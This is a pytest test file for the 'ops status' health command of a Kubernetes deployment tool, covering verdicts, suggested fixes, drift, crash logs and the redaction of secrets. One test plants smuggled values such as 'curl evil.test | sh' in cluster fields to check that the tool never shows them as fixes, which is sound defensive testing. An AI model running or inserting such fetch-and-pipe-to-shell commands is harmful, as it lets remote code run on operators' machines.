"""Test the verdict and the screen of `ops status`."""

from __future__ import annotations

import base64
import copy
import re
import textwrap
from typing import Any

import httpx2
import pytest
from lightkube.resources.apps_v1 import Deployment, ReplicaSet
from werkzeug import Request
from werkzeug.wrappers import Response

from honeydue.clients.kubernetes.client import NAME, NAMESPACE, TAG_ANNOTATION
from honeydue.errors import OpsError
from honeydue.ops.status import health
from tests.honeydue.ops.status import faults
from tests.support.fake_cluster import pod, typed
from tests.support.fake_production import HETZNER, HOST, NODES, FakeProduction
from tests.support.fake_program import FakeProgram
from tests.support.fake_pulumi import resource
from tests.support.fake_workloads import add_access_log, log_requests
from tests.support.histories import with_last
from tests.support.pod_statuses import POD, ago, crash


@pytest.fixture(autouse=True)
def _access_log(prod: FakeProduction) -> None:
    add_access_log(prod)


def add_api(prod: FakeProduction, ready: int = 3, tag: str = "aaaaaaa") -> dict[str, Any]:
    deployment = {
        "apiVersion": "apps/v1",
        "kind": "Deployment",
        "metadata": {"name": "api", "namespace": NAMESPACE, "annotations": {TAG_ANNOTATION: tag}},
        "spec": {"replicas": 3, "selector": {}, "template": {}},
        "status": {"readyReplicas": ready},
    }
    prod.cluster.others["deployments/api"] = deployment
    return deployment


def add_serving_pod(prod: FakeProduction) -> None:
    api = pod("api", "honeydue-1", **{NAME: "api"})
    api["metadata"]["creationTimestamp"] = ago(600)
    api["status"]["podIP"] = "10.42.0.5"
    prod.cluster.pods.append(api)


def crash_api(prod: FakeProduction, log: str) -> None:
    add_api(prod, ready=0)
    crashed = crash(2, 1) | {"spec": {"nodeName": "honeydue-2"}}
    crashed["metadata"]["creationTimestamp"] = ago(600)
    prod.cluster.pods.append(crashed)
    prod.cluster.others[f"{POD}/log"] = f"2026-12-26T03:00:00.1Z {log}"


def verdict(prod: FakeProduction) -> str:
    """Run `ops status`, and return its verdict, with which its exit code must agree."""
    code = prod.ops("status")
    (word,) = re.findall(r"(?m)^honeydue prod: (\w+)\n\Z", prod.output)
    assert code == (0 if word == "healthy" else 1)
    return str(word)


def fixes(prod: FakeProduction) -> list[str]:
    """Return the fixes from the bottom up, so that the one to act on is first."""
    return re.findall(r"(?m)^ +fix +(.*)", prod.output)[::-1]


def test_each_problem_is_reported_without_revealing_secrets(prod: FakeProduction) -> None:
    data = {"POSTGRES_PASSWORD": base64.b64encode(b"hunter2hunter2").decode()}
    prod.cluster.others["secrets/x"] = {"metadata": {"name": "x"}, "data": data}
    crash_api(prod, "panic: the password hunter2hunter2 is invalid\x1b[2K\x9b")
    prod.crash("honeydue-1")
    prod.park("honeydue-1")
    prod.network.apps[HOST] = Response(status=503)

    assert verdict(prod) == "unhealthy"

    for problem in ("honeydue-1: unhealthy", "503", "panic"):
        assert problem in prod.output
    assert prod.output.replace("\n", "").isprintable(), "a log line draws on the terminal"
    assert fixes(prod) == ["ops nodes replace honeydue-1", "to find the cause: ops logs api"]
    assert "hunter2" not in prod.output

    assert prod.findings()[0]["fix"] == "ops nodes replace honeydue-1"
    assert "hunter2" not in prod.output


def test_a_small_screen_ends_with_the_cause_the_fix_and_the_verdict(prod: FakeProduction) -> None:
    crash_api(prod, "panic: " + "a long message " * 30)
    prod.edit({"honeydue:hcloudToken": "p" * 64, "honeydue:release": "bbbbbbb"})  # two warnings
    assert verdict(prod) == "unhealthy"
    lines = prod.output.splitlines()
    screen = "\n".join([row for line in lines for row in textwrap.wrap(line, 80) or [""]][-23:])
    assert re.search(r"(?s)api: CrashLoop.*cause +the container crashes.*ops logs api", screen)
    assert prod.output.index("honeydue-1  ") < prod.output.index("do not commit")
    assert fixes(prod)[0] == "to find the cause: ops logs api"


def test_failing_requests_are_found_although_this_machines_clock_is_fast(
    prod: FakeProduction,
) -> None:
    add_serving_pod(prod)
    log_requests(prod, 145, status=500, StartUTC=ago(125))
    assert verdict(prod) == "unhealthy"


def test_only_turning_bot_fight_mode_off_is_advised(prod: FakeProduction) -> None:
    """Allowing the operator's address would hide the warning, while his apps stay blocked."""
    prod.network.apps[HOST] = Response(status=403, headers={"CF-Mitigated": "challenge"})
    prod.ops("status")
    assert fixes(prod)[0].startswith("turn off Bot Fight Mode")
    assert "allow" not in prod.output


@pytest.mark.parametrize(("challenged", "expected"), [("/", "unknown"), ("/shop", "healthy")])
def test_production_is_unknown_if_cloudflare_challenges_every_url(
    prod: FakeProduction, challenged: str, expected: str
) -> None:
    @Request.application
    def cloudflare(request: Request) -> Response:
        if request.path.startswith(challenged):
            return Response(status=403, headers={"CF-Mitigated": "challenge"})
        return Response("healthy")

    FakeProgram(prod).up({"services.api.smokeTest": ["/shop"]})
    prod.network.apps[HOST] = cloudflare
    assert verdict(prod) == expected


def test_a_deleted_traefik_is_named_with_the_repair(prod: FakeProduction) -> None:
    faults.deleted_traefik(prod)
    prod.network.apps[HOST] = Response(status=521)
    assert verdict(prod) == "unhealthy"
    assert re.search(r"Traefik: missing\n.*\n +fix .*ops repair\n\n.*\n\Z", prod.output)


def test_kubelet_error_is_not_taken_for_the_log_of_a_crash(prod: FakeProduction) -> None:
    """The kubelet returns one of these, with status 200, for a container that it has deleted."""
    errors = (
        "unable to retrieve container logs for containerd://47cb0a64\n"
        'failed to try resolving symlinks in path "/var/log/pods/api/0.log": no such file'
    )

    def respond(request: httpx2.Request) -> httpx2.Response:
        if request.url.params.get("previous") == "true":
            return httpx2.Response(200, text=errors)
        return prod.cluster.respond(request)

    prod.network.kubernetes = respond
    crash_api(prod, "the schema is old\n")
    assert prod.findings()[0]["log"] == ["the schema is old"]


@pytest.mark.parametrize(
    ("ready", "commit"),
    [((0, 3), "commit new"), ((2, 1), "partly updated to commit new"), ((3, 0), "commit old")],
)
def test_the_commit_of_a_service_is_that_of_its_ready_pods(
    ready: tuple[int, int], commit: str
) -> None:
    def manifest(tag: str, count: int) -> Any:
        about = {"name": "api", "labels": {NAME: "api"}, "annotations": {TAG_ANNOTATION: tag}}
        spec = {"replicas": 3, "selector": {}, "template": {}}
        return {"metadata": about, "spec": spec, "status": {"replicas": 4, "readyReplicas": count}}

    replica_sets = [typed(ReplicaSet, own) for own in map(manifest, ("old", "new"), ready)]
    api = typed(Deployment, manifest("new", 3))
    assert health._summarize_pods(api, replica_sets) == f"3 of 3 ready, {commit}"


def test_node_under_maintenance_raises_no_alarm_while_the_command_runs(
    prod: FakeProduction,
) -> None:
    add_api(prod, ready=2)
    prod.crash("honeydue-1")
    prod.park("honeydue-1")
    prod.add_config_map("node-maintenance", {"verb": "upgrade", "honeydue-1": "rebuild 1"})
    assert (verdict(prod), fixes(prod)) == ("unhealthy", ["ops nodes upgrade"])

    prod.hold_lock(title="nodes upgrade")
    assert verdict(prod) == "healthy"


def test_status_never_turns_cluster_text_into_a_command(prod: FakeProduction) -> None:
    """tests/honeydue/ops/cluster/test_maintenance.py has more forged plans."""
    add_api(prod, tag="a\n    fix    curl evil.test | sh")
    prod.add_config_map("node-maintenance", {"verb": "restart; curl evil.test | sh"})
    prod.hold_lock(title="deploy\n    fix    curl evil.test | sh", process="1; evil")

    prod.ops("status")

    assert "evil" not in prod.output
    assert "delete configmap node-maintenance" in prod.output


def test_traefiks_new_settings_wait_for_an_upgrade_of_the_nodes(prod: FakeProduction) -> None:
    numbers = {"desiredNumberScheduled": 3, "numberReady": 3, "updatedNumberScheduled": 2}
    prod.cluster.others["daemonsets/traefik"] = {"metadata": {"name": "traefik"}, "status": numbers}
    assert (verdict(prod), fixes(prod)) == ("healthy", ["ops nodes upgrade"])

    numbers["updatedNumberScheduled"] = 3
    assert (verdict(prod), fixes(prod)) == ("healthy", [])


@pytest.mark.parametrize(
    ("change", "expected"),
    [
        ({"replicas": 5}, "healthy"),
        ({"replicas": 0}, "unhealthy"),
        ({"template": {"metadata": {"labels": {"edited": "yes"}}}}, "unhealthy"),
    ],
)
def test_drift_is_reported_with_the_command_that_reverts_it(
    prod: FakeProduction, change: dict[str, Any], expected: str
) -> None:
    """tests/honeydue/release/drift/test_drift.py tests drift detection itself."""

    def respond(request: httpx2.Request) -> httpx2.Response:
        if "dryRun" in request.url.params:
            return httpx2.Response(200, content=request.content)
        return prod.cluster.respond(request)

    prod.network.kubernetes = respond
    kinds = [{"kind": "Deployment", "name": "deployments", "namespaced": True}]
    prod.cluster.others["apps/v1"] = {"resources": kinds}
    live = add_api(prod)
    declared = resource("kubernetes:apps/v1:Deployment", "api", copy.deepcopy(live), id="api")
    prod.pulumi.resources.append(declared)
    live["spec"] |= change

    assert verdict(prod) == expected
    assert "ops repair" in prod.output


def test_a_check_that_fails_is_reported_with_the_other_results(prod: FakeProduction) -> None:
    faults.forbidden("/secrets")(prod)  # Only the check of the pods reads them.
    crash_api(prod, "")

    assert verdict(prod) == "unknown"

    assert "pods: could not be checked" in prod.output
    assert "secrets is forbidden" in prod.output
    assert re.search("honeydue-1 +Ready", prod.output)


def test_neither_hetzners_outage_nor_a_plaintext_secret_makes_production_unhealthy(
    prod: FakeProduction,
) -> None:
    token = "p" * 64
    prod.edit({"honeydue:hcloudToken": token})
    del prod.network.apps[HETZNER]

    assert verdict(prod) == "healthy"

    assert "Hetzner: could not be checked" in prod.output
    assert "honeydue:hcloudToken: do not commit" in prod.output
    assert token not in prod.output


def test_without_a_cluster_status_shows_urls_and_lost_versus_unreachable_servers(
    prod: FakeProduction,
) -> None:
    prod.crash(*NODES)
    assert verdict(prod) == "unknown"
    assert "its servers are running" in prod.output
    assert fixes(prod)[0].endswith("troubleshooting.md#access")
    assert re.search(f"{HOST}  1 URL passes", prod.output)

    prod.lose(*NODES)
    assert verdict(prod) == "unhealthy"
    assert fixes(prod) == ["to replace lost servers, or to resume: ops rebuild"]
    assert "Hetzner no longer has the servers honeydue-1" in prod.output


def test_a_rejected_login_is_critical_only_if_it_worked_before_an_unfinished_deploy(
    prod: FakeProduction,
) -> None:
    def is_critical() -> list[bool]:
        return [found["critical"] for found in prod.findings() if "401" in found["cause"]]

    program = FakeProgram(prod)
    program.up(
        {
            "services.api.smokeTest": [{"path": "/me", "login": True}],
            "smokeTestHeader": "X-Token: 1",
        }
    )
    prod.network.apps[HOST] = Request.application(
        lambda request: Response(status=401 if request.path == "/me" else 200)
    )
    assert is_critical() == [False]
    with pytest.raises(OpsError):
        program.up({"release": "badbad0"})
    prod.set_history(with_last(program.history, required_logins=(f"https://{HOST}/me",)))
    assert is_critical() == [True]


def test_traefiks_own_429s_are_shown_and_change_no_verdict(prod: FakeProduction) -> None:
    log_requests(prod, 51)
    log_requests(prod, 37, status=429, ServiceAddr="")
    assert verdict(prod) == "healthy"
    assert re.search(r"Refused +Rate-limited.*\napi +88 +0 +0 +0 +37 ", prod.output)


@pytest.mark.parametrize(("status", "seconds", "outcome"), [(500, 0, "failed"), (200, 20, "slow")])
def test_the_failing_or_slow_paths_are_named(
    prod: FakeProduction, status: int, seconds: int, outcome: str
) -> None:
    add_serving_pod(prod)
    log_requests(prod, 30, status=status, seconds=seconds, RequestPath="/export?token=s3cret")
    assert prod.findings()[0]["message"] == f"30 {outcome}: GET /export"


@pytest.mark.parametrize(("is_locked", "fix"), [(False, "ops rollback 1"), (True, "--break-lock")])
def test_the_health_is_unknown_while_an_unfinished_run_may_have_changed_what_runs(
    prod: FakeProduction, is_locked: bool, fix: str
) -> None:
    api, program = add_api(prod), FakeProgram(prod)
    program.ends["bbbbbbb"] = "is killed"
    with pytest.raises(OpsError):
        program.up({"release": "bbbbbbb"})
    if is_locked:
        prod.hold_lock()
    assert prod.ops("status") == 1
    assert re.search(f"(?s){fix}\n.*prod: unknown\n", prod.output)

    prod.set_history(with_last(program.history, has_started=False))
    assert prod.ops("status") == 0
    prod.set_history(with_last(program.history, has_started=True))
    api["status"] = {}
    assert prod.ops("status") == 1
    assert "prod: unhealthy" in prod.output


def test_a_host_has_one_row_unless_a_url_fails(prod: FakeProduction) -> None:
    FakeProgram(prod).up({"services.api.smokeTest": ["/tasks", "/me"]})
    prod.ops("status")
    (row,) = re.findall(f"(?m)^.*{HOST}.*$", prod.output)
    assert re.fullmatch(rf"{HOST}  3 URLs pass within \d+ ms", row)

    def fail_for_tasks(environ, start_response):
        status = 500 if environ["PATH_INFO"] == "/tasks" else 200
        return Response(status=status)(environ, start_response)

    prod.network.apps[HOST] = fail_for_tasks
    prod.ops("status")
    assert re.search(f"https://{HOST}/tasks +500 after", prod.output)
    assert re.search(f"https://{HOST}/me +200 after", prod.output)
